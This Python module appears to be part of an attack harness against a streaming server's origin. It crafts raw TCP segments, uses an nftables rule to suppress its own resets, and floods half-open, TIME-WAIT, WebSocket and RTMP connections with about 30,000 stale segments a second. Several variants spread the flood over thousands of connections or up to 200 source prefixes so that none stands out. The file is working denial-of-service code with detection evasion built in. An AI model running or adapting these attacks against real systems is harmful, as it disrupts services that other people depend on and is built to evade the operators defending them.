"""Old TCP segments, which the kernel acknowledges one for one in every state that a connection passes through."""

import contextlib
import dataclasses
import random
import socket
import struct
import time

import network

from . import attack, understood
from .browser import open_websocket
from .gateway import ACK, SYN
from .rtmp import RECONNECT, RTMP_PORT

RATE = 30_000


class Wire:
    """Sends and reads bare TCP segments, to and from one port of the origin."""

    def __init__(self, target, port):
        self.target, self.port = target, port
        self.raw = socket.socket(type=socket.SOCK_RAW, proto=socket.IPPROTO_TCP)
        self.raw.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 1 << 24)
        self.raw.setblocking(False)
        self.sent = self.acknowledgements = 0
        # For each of our ports whose SYN was answered, a segment that repeats a byte from before that SYN.
        self.strays = {}

    def segment(self, port, seq, ack, flags, data=b"", source=None):
        unsummed = struct.pack(">HHIIBBHHH", port, self.port, seq % 2**32, ack % 2**32, 5 << 4, flags, 500, 0, 0) + data
        addresses = socket.inet_aton(source or self.target.source) + socket.inet_aton(self.target.origin[0])
        summed = addresses + struct.pack(">HH", socket.IPPROTO_TCP, len(unsummed)) + unsummed
        checksum = -sum(struct.unpack(f">{len(summed) // 2}H", summed)) % 0xFFFF
        return unsummed[:16] + struct.pack(">H", checksum) + unsummed[18:]

    def send(self, segment):
        with contextlib.suppress(BlockingIOError):
            self.sent += bool(self.raw.sendto(segment, (self.target.origin[0], 0)))

    def read(self):
        with contextlib.suppress(BlockingIOError):
            while packet := self.raw.recv(60):
                source_port, port, seq, ack, _, flags = struct.unpack_from(">HHIIBB", packet, 20)
                if source_port == self.port and flags == SYN | ACK and packet[16:20] == socket.inet_aton(self.target.source):
                    self.strays[port] = self.segment(port, ack - 4, seq + 1, ACK, bytes(2))
                self.acknowledgements += source_port == self.port and flags == ACK

    def spray(self, seconds):
        """Sends each connection its stray segment in turn, and then forgets them."""
        self.read()
        strays, began, count = list(self.strays.values()), time.time(), 0
        while (elapsed := time.time() - began) < seconds and self.target.time_left():
            for _ in range(min(200, int(elapsed * RATE) - count) if strays else 0):
                self.send(strays[count % len(strays)])
                count += 1
            self.read()
            time.sleep(0.0005)
        self.strays.clear()
        return len(strays)

    def evidence(self, connections):
        understood(connections > 0 and self.sent > RATE, f"it sent {self.sent} segments on {connections} connections")
        return f"{self.sent} segments on {connections} connections, {self.acknowledgements} acknowledged"


def send_no_resets():
    """Our own kernel would reset a connection that it does not know."""
    network.run("nft", "-f", "-", script="table ip attack { chain output { type filter hook output priority 0; tcp flags & rst != 0 drop; }; }")


def half_open(target, port):
    wire, connections = Wire(target, port), 0
    send_no_resets()
    for first in range(2_000, 2_100, 10):
        for own_port in range(first, first + 10):
            wire.send(wire.segment(own_port, 1_000, 0, SYN))
        time.sleep(0.3)
        connections += wire.spray(2.5)
    understood(wire.acknowledgements > 0, "the kernel acknowledged none")
    return wire.evidence(connections)


@attack()
def strays_when_half_open(target):
    "30,000 old segments a second, on connections whose handshake is never finished."
    return half_open(target, target.origin[1])


@attack(**RECONNECT)
def rtmp_strays_when_half_open(target):
    "The same on the encoder's port, while the encoder reconnects."
    return half_open(target, RTMP_PORT)


@attack()
def strays_after_closing(target):
    "The same on connections that the origin was first to close, which a kernel keeps in TIME-WAIT."
    wire, connections = Wire(target, target.origin[1]), 0
    send_no_resets()
    while target.time_left() > 2:
        with contextlib.suppress(OSError), socket.create_connection(target.origin, 1) as tcp:
            tcp.sendall(b"GET /status HTTP/1.1\r\nHost: x\r\nConnection: close\r\n\r\n")
            while tcp.recv(4_096):
                pass
            connections += 1
        time.sleep(0.05)
        wire.spray(3)
    return wire.evidence(connections)


def on_open_connections(target, port, count, opening):
    wire, connections = Wire(target, port), 0
    while target.time_left() > 4:
        with contextlib.ExitStack() as held:
            for _ in range(count):
                with contextlib.suppress(OSError):
                    held.enter_context(socket.create_connection((target.origin[0], port), 0.01)).send(opening())
                time.sleep(0.001)
            time.sleep(0.5)
            connections += wire.spray(2)
        time.sleep(2)
    understood(connections > count, f"it opened only {connections} connections")
    return wire.evidence(connections)


@attack()
def strays_on_many_connections(target):
    "The same, spread over 1,000 open connections so that none of them draws many replies."
    return on_open_connections(target, target.origin[1], 1_000, open_websocket)


@attack(**RECONNECT)
def rtmp_strays_on_many_connections(target):
    "The same on the encoder's port, with nearly as many connections as it holds."
    return on_open_connections(target, RTMP_PORT, 60, bytes)


@attack()
def strays_on_a_full_port(target):
    "The same in one burst, on nearly as many connections as the port holds."
    wire, held = Wire(target, target.origin[1]), []
    while len(held) < 4_800 and target.time_left() > 6:
        with contextlib.suppress(OSError):
            tcp = socket.create_connection(target.origin, 0.02)
            tcp.send(open_websocket())
            held.append(tcp)
        time.sleep(0.0015)
        wire.read()
    time.sleep(1.5)
    understood(len(held) > 2_500, f"it opened only {len(held)} connections")
    return wire.evidence(wire.spray(4))


def open_websockets(target, sources):
    """Opens 2,600. Returns a wire that reads their replies, a sender and a stray segment for each, and their sockets."""
    wires, held = [Wire(dataclasses.replace(target, source=it), target.origin[1]) for it in sources], []
    reader = wires[0].raw
    for wire in wires[1:]:
        wire.raw.close()
    while len(held) < 2_600 and target.time_left() > 12:
        wire = wires[len(held) * len(wires) // 2_600]
        wire.raw = reader
        with contextlib.suppress(OSError):
            tcp = socket.create_connection(target.origin, 0.05, (wire.target.source, 0))
            tcp.send(open_websocket())
            held.append(tcp)
        time.sleep(0.002)
        wire.read()
    time.sleep(1.5)
    strays = []
    for wire in filter(lambda it: it.strays, wires):
        sender = socket.socket(type=socket.SOCK_RAW, proto=socket.IPPROTO_TCP)
        sender.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 1)
        sender.bind((wire.target.source, 0))
        strays += [(sender, it) for it in wire.strays.values()]
    understood(len(strays) > 1_000, f"it opened only {len(strays)} connections")
    return wires[0], strays, held


def in_turn(target, sources, per_connection):
    """Sends so many segments on each WebSocket in turn."""
    first, strays, _held = open_websockets(target, sources)
    began = time.time()
    while target.time_left():
        for _ in range(min(200, int((time.time() - began) * RATE) - first.sent)):
            sender, stray = strays[first.sent // per_connection % len(strays)]
            sender.sendto(stray, (target.origin[0], 0))
            first.sent += 1
        first.read()
        time.sleep(0.0005)
    return first.evidence(len(strays))


@attack(standby=True)
def strays_in_turn(target):
    "The same on 2,600 connections, each for 4 ms, so that each is new to the origin when its turn comes."
    return in_turn(target, [target.source], 120)


@attack()
def strays_two_at_a_time(target):
    "The same, two on each, so that no connection stands out."
    return in_turn(target, [target.source], 2)


@attack(standby=True, prefixes=200, spares_joins=False)
def strays_in_turn_from_many_prefixes(target):
    "The same for 4 ms each, from 200 prefixes, so that each prefix is new too."
    return in_turn(target, target.addresses, 120)


@attack(prefixes=8)
def strays_from_eight_prefixes(target):
    "One on every WebSocket at once, again and again, which is too few for any of eight prefixes to stand out."
    wire, strays, _held = open_websockets(target, target.addresses)
    random.Random(1).shuffle(strays)
    while target.time_left():
        for sender, stray in strays:
            sender.sendto(stray, (target.origin[0], 0))
        wire.sent += len(strays)
        time.sleep(0.05)
        wire.read()
    return wire.evidence(len(strays))
